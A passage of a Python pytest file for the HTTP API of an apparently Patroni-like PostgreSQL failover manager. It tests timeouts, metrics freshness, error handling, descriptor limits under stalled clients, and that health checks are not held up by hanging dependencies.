    order = replace(routes.parse_request("PATCH", "/config", HANDLERS), body=b'{"ttl": 20}')
    steps = site.server.handler.answer(order, Requester(who, is_local=who == "127.0.0.1"))
    checked = threading.Event()
    next(steps).begin(checked.set)
    assert checked.wait(PATIENCE)
    next(steps).begin(lambda: None)
    assert site.order().may_name_programs is may


def test_a_silent_client_does_not_hold_the_handshake_open(certificates: Path) -> None:
    made = Site(secured(certificates), slowest=0.05)
    try:
        with made.connect() as wire:
            assert wire.recv(1) == b""
    finally:
        made.server.stop()


def test_the_handshake_has_a_timeout_of_its_own_from_a_reload_on(certificates: Path) -> None:
    made = Site(secured(certificates))
    try:
        made.server.reload(replace(secured(certificates), handshake_timeout=0.05, request_timeout=3600))
        with made.connect() as wire:
            assert wire.recv(1) == b""
    finally:
        made.server.stop()


def test_a_request_has_a_timeout_of_its_own_from_a_reload_on(timed: Site) -> None:
    timed.server.reload(replace(LOCAL, handshake_timeout=1, request_timeout=30))
    with timed.connect() as wire:
        for sent in (b"", b"GET / HT"):
            wire.sendall(sent)
            timed.pass_time(20)
            assert not select.select([wire], [], [], 0)[0]
        timed.pass_time(10)
        assert status(drain(wire)) == 408


METRICS = b"GET /metrics HTTP/1.1\r\nHost: x\r\nConnection: close\r\n\r\n"


def position(raw: bytes) -> int:
    assert status(raw) == 200
    (line,) = (each for each in raw.decode().splitlines() if each.startswith("patroni_xlog_location{"))
    return int(line.rpartition(" ")[2])


def start_time() -> str:
    postmaster = snapshots.primary().postmaster
    assert postmaster is not None and postmaster.start_time is not None
    return postmaster.start_time


def test_metrics_have_the_position_of_the_moment(timed: Site) -> None:
    """Without a cycle in between. One that cannot be had leaves the last one: a counter must not fall."""
    timed.services.server.positions = lambda _: Positions(Phase.PRIMARY, start_time(), Lsn(snapshots.END + 100))
    assert position(timed.send(METRICS)) == snapshots.END + 100
    asked = []
    timed.services.server.positions = lambda budget: asked.append(budget) or refuse_positions(budget)
    timed.pass_time(0.2)
    assert position(timed.send(METRICS)) == snapshots.END + 100 and asked


def test_an_unexpected_error_is_answered_and_logged(timed: Site, caplog: pytest.LogCaptureFixture) -> None:
    timed.services.server.positions = lambda _: Positions(1 // 0)
    raw = timed.send(METRICS)
    assert status(raw) == 500 and b"Connection: close" in raw
    assert "GET /metrics" in caplog.text and "ZeroDivisionError" in caplog.text


def test_metrics_of_a_server_that_was_promoted_meanwhile_wait_for_the_cycle(site: Site) -> None:
    site.services.server.positions = lambda _: Positions(Phase.STANDBY, start_time(), Lsn(7))
    assert position(site.send(METRICS)) == snapshots.END


def test_scrapes_share_a_text_only_while_nothing_changes(timed: Site) -> None:
    timed.services.server.positions = lambda _: Positions(Phase.PRIMARY, start_time(), snapshots.END)
    lease_left = re.compile(rb"\npgctl_lease_seconds_left\S* (\S+)")
    first = lease_left.search(timed.send(METRICS))[1]
    timed.pass_time(0.05)
    assert lease_left.search(timed.send(METRICS))[1] == first
    timed.pass_time(1)
    assert lease_left.search(timed.send(METRICS))[1] != first
    timed.lease.give_up()
    assert lease_left.search(timed.send(METRICS))[1] == b"0.0"


def received(site: Site) -> int:
    raw = site.send(b"GET /patroni HTTP/1.1\r\nHost: x\r\nConnection: close\r\n\r\n")
    location: int = json.loads(raw.partition(b"\r\n\r\n")[2])["xlog"]["received_location"]
    return location


def test_a_leader_that_hands_over_is_told_the_position_of_the_moment(timed: Site) -> None:
    """Otherwise it would wait for this member's next cycle, and nobody can write meanwhile."""
    newest = Lsn(snapshots.END + 100)
    timed.services.server.positions = lambda _: Positions(Phase.STANDBY, start_time(), newest, newest, newest)
    view = View(timed.services.clock.now(), CLOCK.wall(), snapshots.host(), snapshots.standby(), snapshots.cluster("b"))
    timed.published_state.set_view(view)
    assert received(timed) == snapshots.END, "who only looks on is no reason to ask the server"
    order = FailoverRequest("b", MemberName("a"))
    timed.published_state.set_view(replace(view, cluster=snapshots.cluster("b", failover_request=order)))
    assert received(timed) == newest


def test_each_vote_of_an_attached_standby_is_read_after_its_question(timed: Site) -> None:
    ends = iter((Lsn(snapshots.END + 100), Lsn(snapshots.END + 200)))
    timed.services.server.positions = lambda _: Positions(Phase.STANDBY, start_time(), *[next(ends)] * 3, timeline=1)
    view = View(timed.services.clock.now(), CLOCK.wall(), snapshots.host(), snapshots.standby())
    settings = view.settings._replace(synchronous_mode=SyncMode.QUORUM)
    timed.published_state.set_view(replace(view, memory=view.memory._replace(settings=settings)))
    assert [received(timed), received(timed)] == [snapshots.END + 100, snapshots.END + 200]


@pytest.mark.parametrize("server", ["answers", "fails", "was restarted"])
def test_details_say_whether_the_positions_are_current(timed: Site, server: str) -> None:
    newest = Lsn(snapshots.END + 100)
    found = Positions(Phase.STANDBY, start_time() if server == "answers" else "later", newest, newest, newest, timeline=9)
    timed.services.server.positions = refuse_positions if server == "fails" else lambda _: found
    view = View(timed.services.clock.now(), CLOCK.wall(), snapshots.host(), snapshots.standby(), snapshots.cluster("b"))
    timed.published_state.set_view(view)
    timed.pass_time(0.2)
    raw = timed.send(b"GET /patroni?detail=true HTTP/1.1\r\nHost: x\r\nConnection: close\r\n\r\n")
    body = json.loads(raw.partition(b"\r\n\r\n")[2])
    said = body["xlog"]["received_location"], body["timeline"], body["pgctl"].get("current_lsn")
    assert said == ((newest, 9, True) if server == "answers" else (snapshots.END, view.server.timeline, None))


def test_a_server_that_does_not_tell_its_position_holds_nobody_else_up(timed: Site) -> None:
    asked, released = threading.Event(), threading.Event()

    def hang(budget: Seconds) -> Positions:
        asked.set()
        released.wait()
        return refuse_positions(budget)

    timed.services.server.positions = hang
    with timed.connect() as wire, ExitStack() as stack:
        stack.callback(released.set)
        wire.sendall(METRICS)
        assert asked.wait(PATIENCE)
        assert status(timed.send(CLOSE)) == 200
        assert not select.select([wire], [], [], 0)[0], "the metrics did not wait"
        timed.pass_time(1.5)
        assert position(drain(wire)) == snapshots.END, "the last position will do"


def test_no_client_makes_the_server_start_a_thread(site: Site, monkeypatch: pytest.MonkeyPatch) -> None:
    monkeypatch.setattr(threading.Thread, "start", no_thread)
    for path in ("/primary", "/patroni", "/metrics", "/config", "/overview"):
        assert status(site.send(CLOSE.replace(b"/primary", path.encode()))) == 200
    with site.connect() as wire:
        wire.sendall(post("/reload"))
        site.order().reply(Reply(202, "reload scheduled"))
        assert reply(wire)[0] == 202


@pytest.mark.parametrize("length", [100, 16 * 1024])
def test_stalled_bodies_count_as_connections_and_give_way(site: Site, monkeypatch: pytest.MonkeyPatch, length: int) -> None:
    """With 64 descriptors 32 are for connections, and 20 for those of one address."""
    monkeypatch.setattr(resource, "getrlimit", lambda _: (64, 4096))
    with ExitStack() as stack:
        wires = [stack.enter_context(site.connect()) for _ in range(20)]
        for wire in wires:
            wire.sendall(b"POST /join HTTP/1.1\r\nExpect: 100-continue\r\nContent-Length: %d\r\n\r\n" % length)
            assert status(wire.recv(100)) == 100
        assert status(site.send(CLOSE)) == 200
        assert drain(wires[0]) == b"" and not select.select(wires[1:], [], [], 0)[0]


def test_many_addresses_together_get_half_of_the_descriptors(site: Site, monkeypatch: pytest.MonkeyPatch) -> None:
    monkeypatch.setattr(resource, "getrlimit", lambda _: (64, 4096))
    with ExitStack() as stack:
        for number in range(1, 50):
            place, source = ("127.0.0.1", site.server.ports[0]), (f"127.0.0.{number}", 0)
            wire = stack.enter_context(socket.create_connection(place, PATIENCE, source))
            wire.sendall(GET)
            assert reply(wire)[0] == 200
        assert len(site.server.connections) == 32


def test_a_client_that_waits_for_a_command_does_not_give_way(site: Site, monkeypatch: pytest.MonkeyPatch) -> None:
    monkeypatch.setattr(resource, "getrlimit", lambda _: (16, 4096))
    with ExitStack() as stack:
        waiting = stack.enter_context(site.connect())
        waiting.sendall(post("/reload"))
        command = site.order()
        for _ in range(10):
            stack.enter_context(site.connect())
        assert status(site.send(CLOSE)) == 200
        command.reply(Reply(202, "reload scheduled"))
        assert reply(waiting)[0] == 202


def test_commands_without_an_account_keep_no_health_check_out(site: Site, monkeypatch: pytest.MonkeyPatch) -> None:
    monkeypatch.setattr(resource, "getrlimit", lambda _: (16, 4096))
    with ExitStack() as stack:
        for _ in range(5):
            stack.enter_context(site.connect()).sendall(
                post("/join", b'{"secret": "x", "name": "d", "address": "192.0.2.4"}')
            )
            site.order()
        assert status(site.send(CLOSE)) == 200


def test_a_request_without_an_account_takes_no_turn_of_the_large_bodies(site: Site) -> None:
    """The ping of a leader with many slots needs one."""
    assert status(site.send(b"POST /join HTTP/1.1\r\nContent-Length: 16385\r\n\r\n")) == 413
    assert status(site.send(b"POST /join HTTP/1.1\r\nTransfer-Encoding: chunked\r\n\r\n4001\r\n")) == 413


def test_a_third_large_body_is_read_when_one_of_two_has_gone(site: Site) -> None:
    head = b"PATCH /config HTTP/1.1\r\nExpect: 100-continue\r\nContent-Length: 100000\r\n\r\n"
    with site.connect() as first, site.connect() as second, site.connect() as third:
        for wire in (first, second):
            wire.sendall(head)
            assert status(wire.recv(100)) == 100
        third.sendall(head)
        assert status(site.send(post("/citus", b'{"a": 1}'))) == 200, "a small one does not wait"
        assert not select.select([third], [], [], 0)[0]
        first.close()
        assert status(third.recv(100)) == 100


def test_documents_are_built_one_at_a_time_and_delay_no_health_check(site: Site, monkeypatch: pytest.MonkeyPatch) -> None:
    building, released = threading.Semaphore(0), threading.Event()
    monkeypatch.setitem(routes._DOCUMENTS, "/config", lambda _: building.release() or released.wait())
    with site.connect() as first, site.connect() as second, ExitStack() as stack:
        stack.callback(released.set)
        for wire in (first, second):
            wire.sendall(b"GET /config HTTP/1.1\r\n\r\n")
        assert building.acquire(timeout=PATIENCE)
        assert status(site.send(CLOSE)) == 200 and not building.acquire(blocking=False)
        released.set()
        assert reply(first)[0] == reply(second)[0] == 200


def test_members_and_name_servers_that_hang_delay_no_health_check_and_no_ping(monkeypatch: pytest.MonkeyPatch) -> None:
    site, hanging, released = Site(replace(LOCAL, allowlist_include_members=True)), threading.Semaphore(0), threading.Event()

    def hang(*_: object, **__: object) -> tuple[()]:
        hanging.release()
        released.wait()
        return ()

    site.members.status = hang
    monkeypatch.setattr(handler, "member_addresses", hang)
    with site.connect() as person, site.connect() as operator:
        try:
            person.sendall(CLOSE.replace(b"/primary", b"/overview"))
            operator.sendall(post("/reload"))
            assert hanging.acquire(timeout=PATIENCE) and hanging.acquire(timeout=PATIENCE)
            for path in (b"/primary", b"/patroni", b"/metrics", b"/cluster"):
                assert status(site.send(CLOSE.replace(b"/primary", path))) == 200
            assert site.send(post("/failsafe")).endswith(b"failsafe_mode is disabled")
        finally:
            released.set()
            site.server.stop()


def test_a_drain_waits_only_for_the_checks_that_depend_on_the_role(timed: Site) -> None:
    timed.lead()
    for path, awaited in ((b"/health", ()), (b"/replica", ()), (b"/read-only", ("127.0.0.1",))):
        for _ in range(3):
            timed.send(b"GET " + path + b" HTTP/1.0\r\n\r\n")
        assert timed.services.role_checks.balancers_still_sending(timed.services.clock.now()) == awaited


def test_a_drain_waits_for_a_haproxy_that_says_its_state_until_that_is_no_longer_up(timed: Site) -> None:
    for state, awaited in ((b"UP", ("127.0.0.1",)), (b"UP 2/3", ("127.0.0.1",)), (b"NOLB", ())):
        timed.send(b"OPTIONS /replica?wait=0s HTTP/1.0\r\nX-Haproxy-Server-State: " + state + b"; name=a\r\n\r\n")
        assert timed.services.role_checks.balancers_still_sending(timed.services.clock.now()) == awaited
